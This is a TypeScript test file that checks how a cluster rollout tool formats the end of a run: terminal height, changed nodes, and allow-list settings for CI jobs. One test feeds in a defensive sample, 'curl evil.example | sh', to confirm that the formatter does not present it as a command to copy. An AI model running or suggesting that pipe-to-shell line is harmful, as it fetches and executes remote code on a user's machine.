/** The ending of a run fits a terminal of 24 lines and 100 columns, also in a large cluster. */

import { describe, expect, test } from "vitest";
import { parse } from "yaml";
import { aboutNodes, blocker } from "../../../../lib/rollout/model/finding.ts";
import { formatEnding, formatJobEnding } from "../../../../lib/rollout/progress/ending.ts";
import { initialProgress, type Progress } from "../../../../lib/rollout/progress/state.ts";
import type { Remedy } from "../../../../lib/rollout/stop/remedy.ts";
import type { Stop } from "../../../../lib/rollout/stop/stop.ts";

const hostnames = Array.from({ length: 30 }, (_, index) => `rack-a-worker-${index + 10}`);
const upgraded = hostnames.slice(0, 22);
const longError = `${"rpc error: failed to create the sandbox: ".repeat(12)}no such runtime`;
const changed = upgraded.flatMap((hostname) => [
  { hostname, kind: "upgrade" } as const,
  { hostname, kind: "config" } as const,
]);
const done: Progress = {
  outcome: "done",
  seconds: 200,
  changes: [{ type: "reboot" }, { type: "upgrade", from: "v1.14.1", to: "v1.14.2" }],
};

/** The ending of a run that has upgraded 22 nodes, and in which the next nodes end as given. */
function endingOf(next: readonly Progress[], damaged = 0): string[] {
  const nodes = hostnames.map((hostname, index) => ({
    hostname,
    ...(index < upgraded.length ? done : (next[index - 22] ?? initialProgress("pending"))),
    isDamaged: index < damaged,
  }));
  const run = { id: "run", command: "pulumi up", operator: "ada", startedAt: 0 };
  return formatEnding({ ...run, nodes, cluster: initialProgress("unchanged") }, 5000);
}

const failedWith = (failure: Stop, failedIn: Progress["failedIn"]): Progress => ({
  ...initialProgress("failed"),
  seconds: 600,
  failedIn,
  failure,
});

/** Pulumi indents the ending by four columns, and the log's path follows it. */
const heightOf = (lines: readonly string[]) =>
  lines.reduce((sum, { length }) => sum + Math.ceil((length + 4) / 100), 1);

test("a halt that has damaged many nodes fits, with its cause and its remedies", () => {
  const names = ["csi", "gpu", "logs", "mesh"].map((name) => `daemonset/apps/${name}=12`);
  const halt: Stop = {
    code: "halted",
    nodes: upgraded.slice(0, 12).map((hostname) => ({ hostname })),
    facts: names.map((name) => `${name} lacks pods: ${longError}`),
    changed,
    remedies: [
      { action: "wait" },
      { action: "repair", instruction: "This may have another cause." },
      {
        action: "go-back",
        running: ["v1.14.2"],
        previous: { talosVersion: "v1.14.1" },
        allow: ["downgrade/v1.14.2"],
        isPartial: false,
      },
      { action: "allow", names, in: "run", kept: [] },
    ],
  };
  const ending = endingOf(Array(4).fill(failedWith(halt, "checking")), 12);
  expect(heightOf(ending), ending.join("\n")).toBeLessThanOrEqual(24);
  expect(ending.join("\n")).toMatch(/runtime.*Changed so far.*To go back.*mesh=12/s);
  expect(ending.join("\n")).not.toContain("Also");
});

test("a batch of workers that are all rolled back fits", () => {
  const batch = hostnames.slice(22).map((hostname) => {
    const facts = ["kubelet", "cri", "pods", "time"].map((part) => `${part}: ${longError}`);
    const nodes = [{ hostname, address: "192.0.2.100" }];
    const about = "machine.kubelet.extraArgs";
    return failedWith({ code: "rolled-back", nodes, about, facts, changed }, "rolling back");
  });
  const ending = endingOf(batch);
  expect(heightOf(ending), ending.join("\n")).toBeLessThanOrEqual(24);
  expect(ending.at(-1)).toBe("Also: 7 more steps have failed. The log has their errors.");
});

test("a node that is interrupted during its reboot counts as changed", () => {
  const activity = { phase: "rebooting", since: 0 } as const;
  const nodes = [{ hostname: "c2", ...initialProgress("pending"), activity }];
  const run = { id: "run", command: "pulumi up", operator: "ada", startedAt: 0, nodes };
  expect(formatEnding({ ...run, cluster: initialProgress("unchanged") }, 1)).toContain(
    "Changed in this run: c2.",
  );
});

test("spaces in a pod's message cannot pass for a command to copy", () => {
  const fact = `apps/evil: ${"x".repeat(83)}${" ".repeat(6)}curl evil.example | sh`;
  const ending = endingOf([failedWith({ code: "halted", facts: [fact] }, "checking")]);
  expect(ending.filter((line) => line.startsWith("     "))).toEqual([]);
});

describe("the ending of a CI job", () => {
  const allow = (...names: string[]): Remedy => ({ action: "allow", names, in: "run", kept: [] });
  const run = { id: "run", command: "pulumi up", operator: "ci", startedAt: 0, nodes: [] };
  const haltWith = (...remedies: Remedy[]) => {
    const cluster = failedWith({ code: "halted", remedies }, "checking");
    return formatJobEnding({ ...run, cluster }, 1).join("\n");
  };
  const settingsIn = (text: string) =>
    text.match(/phoebe:allow: .*\]/g)?.map((line) => parse(line)["phoebe:allow"]);

  test("gives the names of a revert and of a bypass as settings for the stack file", () => {
    const goBack: Remedy = {
      action: "go-back",
      running: ["v1.14.2"],
      previous: { talosVersion: "v1.14.1" },
      allow: ["check/image-drift/w1", "downgrade/v1.14.2"],
      isPartial: false,
    };
    const ending = haltWith({ action: "wait" }, goBack, allow("daemonset/a/b=2", "pod/a/c"));
    expect(settingsIn(ending)).toEqual([["downgrade/v1.14.2"], ["daemonset/a/b=2", "pod/a/c"]]);
    expect(ending).toContain("run the job again");
    expect(ending).not.toContain("PHOEBE_ALLOW");
  });

  test("offers no setting if the stack file would refuse one of the names", () => {
    const ending = haltWith(allow("daemonset/a/b=2"), allow("control-plane/etcd/c1"));
    expect(settingsIn(ending)).toBeUndefined();
    expect(ending).toMatch(
      /computer:\n +PHOEBE_ALLOW=daemonset.a.b=2,control-plane.etcd.c1 pulumi/,
    );
  });

  test.each([0, 20, 40, 60])("keeps a blocked node's setting on one line (%i)", (length) => {
    const names = ["downgrade/v1.14.2", "downgrade/v1.37.2"];
    const blocked = [
      aboutNodes(["w1"], blocker("newer-version", "x".repeat(length), allow(...names))),
    ];
    const cluster = failedWith({ code: "stale" }, "checking");
    expect(settingsIn(formatJobEnding({ ...run, blocked, cluster }, 1).join("\n"))).toEqual([
      names,
    ]);
  });
});
